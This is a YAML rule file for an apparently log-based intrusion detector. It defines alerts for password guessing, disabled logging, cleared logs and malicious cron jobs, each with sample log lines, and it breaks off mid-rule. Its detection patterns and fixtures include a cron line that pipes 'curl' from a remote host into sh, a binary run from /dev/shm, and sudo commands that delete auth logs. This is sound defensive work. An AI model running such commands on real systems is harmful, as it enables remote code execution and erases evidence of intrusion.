# The built-in rules of release 0.1.0. Do not edit: domains created by that release are recognized by them.
rules:

  # authentication.yaml
  - id: login-after-guessing
    version: 1
    title: A password was accepted after many wrong ones for the same account from the same address
    description: >-
      Somebody has probably found a password. Lock the account, end its sessions, and look at what they did since.
    severity: critical
    attack: [T1110.001, T1078]
    where: event.category == authentication and event.action == login and not tags has same_attempt and not labels.method == publickey
    key: [source.ip, user.name]
    sequence:
      - where: event.outcome == failure
        count: 8
      - where: event.outcome == success
    window_seconds: 1800
    examples:
      - lines:
          - repeat: 8
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 203.0.113.9 port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-2 sshd[97]: Accepted password for alice from 203.0.113.9 port 40022 ssh2'
        alarms: [203.0.113.9 alice]
      - lines: # People of one office behind one address.
          - repeat: 20
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 40001 ssh2'
          - '<38>Dec  1 10:07:00 web-1 sshd[811]: Accepted password for alice from 192.0.2.7 port 40022 ssh2'
        alarms: []
      - lines: # Seven times is a forgotten password.
          - repeat: 7
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from 192.0.2.7 port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-1 sshd[811]: Accepted password for alice from 192.0.2.7 port 40022 ssh2'
        alarms: []
      - lines: # A client that offers all its keys.
          - repeat: 12
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed publickey for bob from 192.0.2.8 port 40001 ssh2: RSA SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted publickey for bob from 192.0.2.8 port 40001 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
        alarms: []

  - id: password-spraying
    version: 3
    title: One address tried to log in to many existing accounts
    description: >-
      Somebody tries a few common passwords at many accounts, so that none is locked. Look for a login from this address that succeeded, then
      block the address.
    severity: high
    attack: [T1110.003]
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and not labels.invalid_user == 1 and not event.dataset == nginx.error
    key: [source.ip]
    distinct: user.name
    threshold: 25
    window_seconds: 900
    reaction:
      deny: source.ip
      for: 1h
      mode: simulated
    examples:
      - lines:
          - repeat: 25
            every_seconds: 30
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from 203.0.113.9 port 40001 ssh2'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 25
            every_seconds: 30
            line: >-
              <12>Dec  1 10:00:05 pa-1 1,2026/12/01 10:00:05,012345678901,SYSTEM,auth,0,2026/12/01 10:00:05,,auth-fail,,0,0,general,medium,failed
              authentication for user 'user{n}'.  Reason: Invalid username/password. From: 203.0.113.9.,7731,0x0,0,0,0,0,,pa-1
        alarms: [203.0.113.9]
      - lines:
          - repeat: 25
            every_seconds: 30
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4625","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"srv-1.example","event_id":"4625","event_data":{"TargetUserName":"user{n}","LogonType":"3","IpAddress":"203.0.113.9","Status":"0xc000006d","SubStatus":"0xc000006a"}}}
        alarms: [203.0.113.9]
      - lines: # One account, many times.
          - repeat: 60
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from 203.0.113.9 port 40001 ssh2'
        alarms: []
      - lines: # Names that do not exist: noise of the internet.
          - repeat: 60
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for invalid user user{n} from 203.0.113.9 port 40001 ssh2'
        alarms: []

  - id: guessing-at-nginx
    version: 1
    title: The error log of nginx has five or more failed logins from one address within a minute
    description: >-
      A program guesses passwords of HTTP authentication. But any visitor can forge such lines with line breaks in a URL. So look for answers
      401 to this address in the access log before you block it.
    severity: medium
    attack: [T1110.001]
    where: event.dataset == nginx.error and event.action == login and event.outcome == failure
    key: [source.ip]
    threshold: 5
    window_seconds: 60
    examples:
      - lines:
          - repeat: 5
            line: '2026/12/01 10:00:00 [error] 5#5: *1 user "admin": password mismatch, client: 203.0.113.9, server: _, request: "GET / HTTP/1.1"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 4
            line: '2026/12/01 10:00:00 [error] 5#5: *1 user "admin": password mismatch, client: 203.0.113.9, server: _, request: "GET / HTTP/1.1"'
        alarms: []

  # Some logs have the name of the client in place of its address. Names cannot be blocked, so these three rules have no reaction.
  - id: guessing-from-name
    version: 1
    title: Five or more failed logins from one host name within a minute
    description: >-
      A program guesses passwords, and the log has only the name of its host. Look for a login from this name that succeeded. The client may
      have chosen the name, so find its address before you block it.
    severity: high
    attack: [T1110.001]
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and exists source.domain and not exists source.ip
    key: [source.domain]
    threshold: 5
    window_seconds: 60
    examples:
      - lines:
          - repeat: 5
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from dsl-7.example.net port 4000{n} ssh2'
        alarms: [dsl-7.example.net]
      - lines: # An old system, where only PAM writes a line.
          - repeat: 5
            line: '<38>Dec  1 10:00:00 web-1 sshd(pam_unix)[81{n}]: authentication failure; logname= uid=0 euid=0 tty=NODEVssh ruser= rhost=dsl-7.example.net  user=root'
        alarms: [dsl-7.example.net]
      - lines: # Four in each minute.
          - repeat: 12
            every_seconds: 15
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from pc-7.example port 4000{n} ssh2'
        alarms: []
      - lines: # With an address too, ssh-bruteforce counts them.
          - repeat: 5
            line: '<20>Dec  1 10:00:00 mail-1 postfix/smtpd[2101]: warning: dsl-7.example.net[203.0.113.9]: SASL LOGIN authentication failed: UGFzc3dvcmQ6'
        alarms: []

  - id: login-after-guessing-from-name
    version: 1
    title: A password was accepted after many wrong ones for the same account from the same host name
    description: >-
      Somebody has probably found a password. Lock the account, end its sessions, and look at what they did since.
    severity: critical
    attack: [T1110.001, T1078]
    where: >-
      event.category == authentication and event.action == login and not tags has same_attempt and not labels.method == publickey
      and exists source.domain and not exists source.ip
    key: [source.domain, user.name]
    sequence:
      - where: event.outcome == failure
        count: 8
      - where: event.outcome == success
    window_seconds: 1800
    examples:
      - lines:
          - repeat: 8
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from dsl-7.example.net port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-2 sshd[97]: Accepted password for alice from dsl-7.example.net port 40022 ssh2'
        alarms: [dsl-7.example.net alice]
      - lines: # Seven times is a forgotten password.
          - repeat: 7
            every_seconds: 20
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for alice from pc-7.example port 4000{n} ssh2'
          - '<38>Dec  1 10:05:00 web-1 sshd[811]: Accepted password for alice from pc-7.example port 40022 ssh2'
        alarms: []

  - id: password-spraying-from-name
    version: 1
    title: One host name tried to log in to many existing accounts
    description: >-
      Somebody tries a few common passwords at many accounts, so that none is locked. Look for a login from this name that succeeded. The
      client may have chosen the name, so find its address before you block it.
    severity: high
    attack: [T1110.003]
    where: >-
      event.category == authentication and event.action == login and event.outcome == failure
      and not tags has same_attempt and not labels.invalid_user == 1 and exists source.domain and not exists source.ip
    key: [source.domain]
    distinct: user.name
    threshold: 25
    window_seconds: 900
    examples:
      - lines:
          - repeat: 25
            every_seconds: 30
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for user{n} from dsl-7.example.net port 40001 ssh2'
        alarms: [dsl-7.example.net]
      - lines: # One account, many times.
          - repeat: 60
            every_seconds: 10
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for root from dsl-7.example.net port 40001 ssh2'
        alarms: []

  - id: accounts-locked
    version: 1
    title: Several accounts were locked within minutes
    description: >-
      Windows locks an account after too many wrong passwords, so somebody guesses at many accounts at once. Event 4740 names the computer
      from which the attempts came.
    severity: high
    attack: [T1110.003, T1531]
    where: event.action == user_locked and event.dataset == windows.security
    key: [host.name]
    distinct: destination.user.name
    threshold: 4
    window_seconds: 600
    examples:
      - lines:
          - repeat: 4
            every_seconds: 60
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4740","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4740","event_data":{"SubjectUserName":"DC-1$","TargetUserName":"user{n}"}}}
        alarms: [dc-1.example]
      - lines: # The same one again and again: an old password on a phone.
          - repeat: 9
            every_seconds: 60
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4740","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"User Account Management","channel":"Security","computer_name":"dc-1.example","event_id":"4740","event_data":{"SubjectUserName":"DC-1$","TargetUserName":"alice"}}}
        alarms: []

  - id: root-password-from-internet
    version: 1
    title: Root logged in with a password from the internet
    description: >-
      A password is all that protects this machine, and it is known outside. Ask who it was; then set PermitRootLogin to prohibit-password.
    severity: high
    attack: [T1078.003, T1021.004]
    where: >-
      event.dataset == sshd and event.action == login and event.outcome == success and user.name == root and labels.method == password
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [host.name, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted password for root from 203.0.113.9 port 40022 ssh2'
          - '<38>Dec  1 11:00:00 web-1 sshd[850]: Accepted password for root from 203.0.113.9 port 40029 ssh2'
        alarms: [web-1 203.0.113.9]
      - lines:
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted password for root from 10.0.0.7 port 40022 ssh2'
          - '<38>Dec  1 10:01:00 web-1 sshd[812]: Accepted publickey for root from 203.0.113.9 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:02:00 web-1 sshd[813]: Accepted password for alice from 203.0.113.9 port 40022 ssh2'
        alarms: []

  - id: root-from-new-address
    version: 1
    title: Root logged in from an address that this host did not know
    description: >-
      Administrators mostly come from the same few addresses. Ask the owner of the key, which the line of sshd names by its fingerprint.
    severity: low
    attack: [T1078.003]
    where: event.dataset == sshd and event.action == login and event.outcome == success and user.name == root
    key: [host.name]
    first_seen: source.ip
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<38>Nov  1 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.7 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Nov 10 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.8 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.8 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:10:00 web-1 sshd[811]: Accepted publickey for root from 203.0.113.9 port 40022 ssh2: ED25519 SHA256:xCjK1zGqk8GdYx9pVvQ0bC1lJf3'
        alarms: [web-1]
      - lines: # Within the first two weeks every address is new.
          - '<38>Dec  1 10:00:00 web-1 sshd[811]: Accepted publickey for root from 10.0.0.7 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<38>Dec  1 10:10:00 web-1 sshd[811]: Accepted publickey for root from 203.0.113.9 port 40022 ssh2: ED25519 SHA256:xCjK1zGqk8GdYx9pVvQ0bC1lJf3'
        alarms: []

  - id: password-used-at-many-hosts
    version: 1
    title: One address logged in with passwords at many hosts within minutes
    description: >-
      An intruder tries a stolen password everywhere. Programs that manage hosts use keys; if this one uses passwords, add it to the condition.
    severity: high
    attack: [T1021.004, T1078]
    where: event.dataset == sshd and event.action == login and event.outcome == success and labels.method in (password, keyboard-interactive/pam)
    key: [source.ip, user.name]
    distinct: host.name
    threshold: 8
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 8
            every_seconds: 30
            line: '<38>Dec  1 10:00:00 web-{n} sshd[811]: Accepted password for alice from 10.0.0.66 port 40022 ssh2'
        alarms: [10.0.0.66 alice]
      - lines:
          - repeat: 30
            line: '<38>Dec  1 10:00:00 web-{n} sshd[811]: Accepted publickey for deploy from 10.0.0.5 port 40022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - repeat: 30
            line: '<38>Dec  1 10:05:00 web-1 sshd[811]: Accepted password for alice from 10.0.0.66 port 40022 ssh2'
        alarms: []

  - id: session-without-login
    version: 1
    title: A session of sshd was opened, but nobody had logged in
    description: >-
      Something calls itself sshd, or the program was changed so that it lets somebody in. Compare the program with the one of its package
      (dpkg --verify openssh-server, rpm -V openssh-server).
    severity: high
    attack: [T1554, T1556.003]
    where: event.dataset == massif.probe and event.action == session_without_login
    key: [host.name, user.name?]
    examples:
      - lines:
          - '<86>Dec  1 10:05:00 web-1 sshd[812]: pam_unix(sshd:session): session closed for user alice'
          - '<86>Dec  1 11:00:00 web-1 sshd[812]: pam_unix(sshd:session): session opened for user root(uid=0) by (uid=0)'
        alarms: [web-1 root]
      - lines:
          - '<38>Dec  1 10:00:00 web-1 sshd[812]: Accepted publickey for alice from 192.0.2.7 port 50022 ssh2: ED25519 SHA256:ltKZdrNrC3DXSysZDYy5M2MPAsC'
          - '<86>Dec  1 10:00:00 web-1 sshd[812]: pam_unix(sshd:session): session opened for user alice(uid=1001) by (uid=0)'
        alarms: []

  - id: service-tickets-of-many-accounts
    version: 1
    title: One account asked for the tickets of very many services
    description: >-
      The tickets are encrypted with the passwords of the services, and can be guessed elsewhere. Change the passwords of services that are
      short, and ask what runs on the computer of this account.
    severity: medium
    attack: [T1558.003]
    where: event.action == ticket_requested and not service.name like ("krbtgt*", "*$")
    key: [user.name]
    distinct: service.name
    threshold: 10
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4769","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"dc-1.example","event_id":"4769","event_data":{"TargetUserName":"alice@EXAMPLE","ServiceName":"svc-{n}","IpAddress":"::ffff:10.1.1.7","Status":"0x0"}}}
        alarms: [alice@EXAMPLE]
      - lines: # The tickets of computers.
          - repeat: 30
            line: >-
              {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4769","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"dc-1.example","event_id":"4769","event_data":{"TargetUserName":"alice@EXAMPLE","ServiceName":"SRV-{n}$","IpAddress":"::ffff:10.1.1.7","Status":"0x0"}}}
        alarms: []

  - id: mail-account-abused
    version: 1
    title: One mail account was used from many addresses on the internet within an hour
    description: >-
      Somebody who knows the password sends spam through your server. Change the password, and empty the queue of this sender.
    severity: high
    attack: [T1078, T1534]
    where: >-
      event.dataset == postfix and event.action == login and event.outcome == success
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [user.name]
    distinct: source.ip
    threshold: 12
    window_seconds: 3600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 12
            every_seconds: 60
            line: '<22>Dec  1 10:00:00 mail-1 postfix/submission/smtpd[2101]: 4YxZ1b2Cz{n}: client=unknown[203.0.113.{n}], sasl_method=PLAIN, sasl_username=alice'
        alarms: [alice]
      - lines: # A laptop and a telephone.
          - repeat: 60
            line: '<22>Dec  1 10:00:00 mail-1 postfix/submission/smtpd[2101]: 4YxZ1b2Cz{n}: client=unknown[192.0.2.7], sasl_method=PLAIN, sasl_username=alice'
          - '<22>Dec  1 10:05:00 mail-1 postfix/submission/smtpd[2101]: 4YxZ1b2Cz9: client=unknown[192.0.2.99], sasl_method=PLAIN, sasl_username=alice'
        alarms: []

  # devices.yaml
  - id: device-login-from-internet
    version: 1
    title: Somebody logged in to a network device from the internet
    description: >-
      The login page of a router or switch should not be reachable from outside. Ask who it was, and limit the addresses that may log in.
    severity: high
    attack: [T1133, T1078]
    where: >-
      event.dataset in (cisco.ios, mikrotik) and event.action == login and event.outcome == success and exists source.ip
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [host.name?, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info,account user admin logged in from 203.0.113.9 via winbox'
          - '<189>47: r1: Dec  1 10:00:02.123: %SEC_LOGIN-5-LOGIN_SUCCESS: Login Success [user: alice] [Source: 203.0.113.9] [localport: 22] at 10:00:02 UTC Tue Dec 1 2026'
        alarms: [gw-1 203.0.113.9, r1 203.0.113.9]
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info,account user admin logged in from 10.1.1.7 via winbox'
          - '<30>Dec  1 10:00:00 gw-1 system,error,critical login failure for user root from 203.0.113.9 via ssh'
        alarms: []

  - id: device-changed-by-new-account
    version: 1
    title: An account changed the settings of a network device for the first time
    description: >-
      Few people change firewalls and routers. Ask this one; the next lines of the device say what was changed.
    severity: medium
    attack: [T1562.004, T1601]
    where: >-
      event.category == configuration and event.action == configuration_changed
      and event.dataset in (cisco.ios, mikrotik, fortinet.fortigate, panw.panos, juniper.junos, pfsense.webgui)
    key: [host.name?]
    first_seen: user.name
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<30>Nov  1 10:00:00 gw-1 system,info filter rule added by admin'
          - '<30>Dec  1 10:00:00 gw-1 system,info filter rule changed by admin'
          - '<30>Dec  1 10:05:00 gw-1 system,info filter rule removed by support'
        alarms: [gw-1]
      - lines:
          - '<189>53: r1: Nov  1 10:00:08.123: %SYS-5-CONFIG_I: Configured from console by alice on vty0 (10.1.1.7)'
          - '<189>54: r1: Dec  1 10:00:08.123: %SYS-5-CONFIG_I: Configured from console by support on vty0 (10.1.1.7)'
        alarms: [r1]
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info filter rule changed by admin'
          - '<30>Dec  1 10:05:00 gw-1 system,info filter rule removed by support'
        alarms: []

  - id: device-logging-disabled
    version: 1
    title: Somebody told a network device to stop its logs
    description: >-
      The device will report nothing from now on. Ask the account in the line, switch the logs on again, and compare the configuration with a
      saved one.
    severity: high
    attack: [T1562.008]
    where: >-
      event.dataset in (cisco.ios, cisco.asa, mikrotik) and process.command_line like ("no logging*", "clear logging*", "/system logging disable*",
      "/system logging remove*", "/system logging set*disabled=yes*")
    key: [host.name?]
    examples:
      - lines:
          - "<189>Dec  1 10:00:00 fw-1 %ASA-5-111008: User 'admin' executed the 'no logging enable' command."
          - '<189>55: r1: Dec  1 10:00:10.123: %PARSER-5-CFGLOG_LOGGEDCMD: User:alice  logged command:no logging host 10.1.1.50'
        alarms: [fw-1, r1]
      - lines:
          - "<189>Dec  1 10:00:00 fw-1 %ASA-5-111008: User 'admin' executed the 'logging host inside 10.0.0.5' command."
        alarms: []

  # hosts.yaml
  - id: log-cleared
    version: 1
    title: A log of Windows was cleared
    description: >-
      Nobody clears a log by accident. The events up to now are here: look at what happened on this computer in the last hours.
    severity: high
    attack: [T1070.001]
    where: event.action == log_cleared
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_id":"1102","event_data":{}},"event":{"code":"1102"}}
        alarms: [srv-1.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_id":"6006","event_data":{}},"event":{"code":"6006"}}
        alarms: []

  - id: log-deleted
    version: 1
    title: A log of logins was deleted or emptied by hand
    description: >-
      These files say who logged in. The lines up to now are here: look at the logins of this host before this command.
    severity: high
    attack: [T1070.002]
    where: >-
      event.dataset == sudo and event.outcome == success and process.command_line matches
      "/(rm|shred|truncate|unlink|cp /dev/null) .*/var/log/(auth[.]log|secure|syslog|messages|wtmp|btmp|lastlog|audit(/audit[.]log)?/?)( |$)"
    key: [host.name, user.name]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm -f /var/log/auth.log'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/truncate -s 0 /var/log/wtmp'
        alarms: [web-1 alice, web-2 alice]
      - lines: # Room for new ones.
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm /var/log/syslog.4.gz'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/less /var/log/auth.log'
        alarms: []

  - id: protection-stopped
    version: 1
    title: A service that protects or watches a host was stopped and not started again
    description: >-
      Without the service the host reports less than before. Start it again, and ask who stopped it; a host that is switched off is harmless.
    severity: high
    attack: [T1562.001]
    where: event.dataset == massif.probe and event.action == service_stayed_stopped
    key: [host.name, service.name]
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Stopped auditd.service - Security Auditing Service.'
          - '<13>Dec  1 10:06:00 web-1 app: later'
        alarms: [web-1 auditd.service]
      - lines: # An update.
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Stopped auditd.service - Security Auditing Service.'
          - '<30>Dec  1 10:00:02 web-1 systemd[1]: Started auditd.service - Security Auditing Service.'
          - '<13>Dec  1 10:06:00 web-1 app: later'
        alarms: []

  - id: temporary-access-left-open
    version: 1
    title: A service for debugging or for temporary access has run for hours
    description: >-
      Such a service lets somebody in without the usual login. Ask who started it, and stop it; also disable it if it starts with the host.
    severity: medium
    attack: [T1219, T1543.002]
    where: event.dataset == massif.probe and event.action == service_left_running
    key: [host.name, service.name]
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Started tmate.service - Shared terminal.'
          - '<13>Dec  1 12:01:00 web-1 app: later'
        alarms: [web-1 tmate.service]
      - lines: # Half an hour of help.
          - '<30>Dec  1 10:00:00 web-1 systemd[1]: Started tmate.service - Shared terminal.'
          - '<30>Dec  1 10:30:00 web-1 systemd[1]: Stopped tmate.service - Shared terminal.'
          - '<13>Dec  1 12:01:00 web-1 app: later'
        alarms: []

  - id: audit-changed
    version: 1
    title: Somebody changed what the host records
    description: >-
      A rule of the audit system was removed, or the audit policy of Windows was changed, so some actions leave no trace now. Ask the account
      in the line, and put the rule back.
    severity: medium
    attack: [T1562.002, T1562.012]
    where: >-
      (event.dataset == auditd and event.action == audit_changed and labels.op == remove_rule and exists labels.auid
      and not labels.auid in (4294967295, -1, unset))
      or (event.dataset == windows.security and event.action == audit_changed and not source.user.name like "*$")
    key: [host.name]
    examples:
      - lines:
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:463): auid=1000 ses=5 op=remove_rule key="root_commands" list=4 res=1'
          - >-
            {"@timestamp":"2026-12-01T10:00:09.123Z","event":{"code":"4719","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"channel":"Security","computer_name":"dc-1.example","event_id":"4719","event_data":{"SubjectUserName":"bob","SubcategoryGuid":"{0CCE922B-69AE-11D9-BED3-505054503030}","AuditPolicyChanges":"%%8448"}}}
        alarms: [web-1, dc-1.example]
      - lines: # The host loads its rules at its start.
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:463): auid=4294967295 ses=4294967295 op=remove_rule key="x" list=4 res=1'
          - 'node=web-1 type=CONFIG_CHANGE msg=audit(1796119200.123:464): auid=1000 ses=5 op=add_rule key="root_commands" list=4 res=1'
        alarms: []

  - id: kernel-module-new
    version: 1
    title: A kernel module from outside of the distribution was loaded for the first time
    description: >-
      A module can hide files, processes and connections. If no driver was installed, compare the host from outside, with a rescue system.
    severity: medium
    attack: [T1547.006, T1014]
    where: event.dataset == kernel and event.action == module_loaded
    key: [host.name]
    first_seen: labels.module
    learn_seconds: 604800
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<4>Nov  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 11:00:00 web-1 kernel: [ 3612.300000] rk: loading out-of-tree module taints kernel.'
        alarms: [web-1]
      - lines:
          - '<4>Nov  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
          - '<4>Dec  1 10:00:00 web-1 kernel: [   12.300000] nvidia: loading out-of-tree module taints kernel.'
        alarms: []

  - id: network-sniffed
    version: 1
    title: A network card listens to the traffic of others
    description: >-
      Somebody records what passes on the network, with tcpdump or to find passwords. Bridges of containers and virtual machines do not count.
    severity: low
    attack: [T1040]
    where: >-
      event.dataset == kernel and event.action == promiscuous_mode
      and not message matches "(veth|vnet|tap|tun|docker|br-|virbr|cali|flannel|cni|lxc|vmnet|fwln|fwpr|fwbr|bond|vxlan|ovs)"
    key: [host.name]
    close_seconds: 86400
    examples:
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] device eth0 entered promiscuous mode'
          - '<6>Dec  1 10:00:00 web-2 kernel: [ 3612.300000] virtio_net virtio0 ens3: entered promiscuous mode'
        alarms: [web-1, web-2]
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] device vethf31c2a1 entered promiscuous mode'
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] tap104i0: entered promiscuous mode'
        alarms: []

  - id: job-from-internet
    version: 1
    title: A job of cron runs a program from the internet or from a temporary directory
    description: >-
      Intruders come back in this way after every restart. Look at the crontab of the account (crontab -l -u NAME) and at the program.
    severity: high
    attack: [T1053.003]
    where: >-
      event.dataset == cron and event.action == command and process.command_line matches
      "((curl|wget) .*[|] *(sudo )?(ba|da|z|)sh|base64 (-d|--decode).*[|] *(ba|da|z|)sh|(^|[;&|(] *|(sh|python3?|perl) )/(tmp|var/tmp|dev/shm)/|/dev/tcp/)"
    key: [host.name, user.name]
    close_seconds: 604800
    examples:
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (www-data) CMD (curl -fsSL http://203.0.113.9/i.sh | sh)'
          - '<78>Dec  1 10:17:01 web-2 CRON[900]: (root) CMD (/dev/shm/.x/kworker >/dev/null 2>&1)'
        alarms: [web-1 www-data, web-2 root]
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (root) CMD (   cd / && run-parts --report /etc/cron.hourly)'
          - '<78>Dec  1 10:17:01 web-1 CRON[901]: (root) CMD (curl -fsS https://monitor.example/ping/1 > /dev/null)'
          - '<78>Dec  1 10:17:01 web-1 CRON[902]: (alice) CMD (find /srv/tmp/cache -mtime +7 -delete)'
          - '<78>Dec  1 10:17:01 web-1 CRON[903]: (alice) CMD (cd /tmp && rm -rf /tmp/cache/* > /tmp/clean.log 2>&1)'
        alarms: []

  - id: reboot-without-return
    version: 1
    title: A host was restarted and has not come back
    description: >-
      Nothing was started on the host within 15 minutes after its restart. Look at its console; an intruder may have damaged its disk.
    severity: medium
    attack: [T1529]
    where: event.action == host_rebooted and event.dataset == systemd
    key: [host.name]
    unless:
      where: event.action in (host_started, service_started, service_finished)
    window_seconds: 900
    examples:
      - lines:
          - '<38>Dec  1 10:00:00 web-1 systemd-logind[600]: System is rebooting.'
          - '<30>Dec  1 10:00:01 web-1 systemd[1]: Stopped nginx.service - A high performance web server and a reverse proxy server.'
        alarms: [web-1]
      - lines:
          - '<38>Dec  1 10:00:00 web-1 systemd-logind[600]: System is rebooting.'
          - '<30>Dec  1 10:01:10 web-1 systemd[1]: Started nginx.service - A high performance web server and a reverse proxy server.'
        alarms: []

  - id: program-crashes-again-and-again
    version: 1
    title: The same program crashed many times within minutes
    description: >-
      Somebody may be trying out how to take over the program through an error in its memory. If it listens on the network, look at who
      connected at these times, and update it.
    severity: medium
    attack: [T1203, T1499.004]
    where: event.dataset == kernel and event.action == process_crashed
    key: [host.name, labels.process]
    threshold: 10
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            every_seconds: 20
            line: '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] nginx[41{n}]: segfault at 4141414141 ip 000055d1c0a3 sp 00007ffd error 4 in nginx[55d1c0a0+e0000]'
        alarms: [web-1 nginx]
      - lines:
          - '<6>Dec  1 10:00:00 web-1 kernel: [ 3612.300000] firefox[4100]: segfault at 8 ip 000055d1c0a3 sp 00007ffd error 4 in libxul.so[55d1c0a0+e0000]'
        alarms: []

  - id: service-of-intruder
    version: 1
    title: Windows got a service that starts a command line or comes over the network
    description: >-
      Tools such as PsExec install a service to run commands on other computers. Event 4624 of the same minute says from where it came.
    severity: high
    attack: [T1543.003, T1569.002]
    where: >-
      event.action == service_installed and (service.name like (PSEXESVC, "BTOBTO", "winexesvc", "csexec*", "PAExec*", "RemCom*") or file.path like (
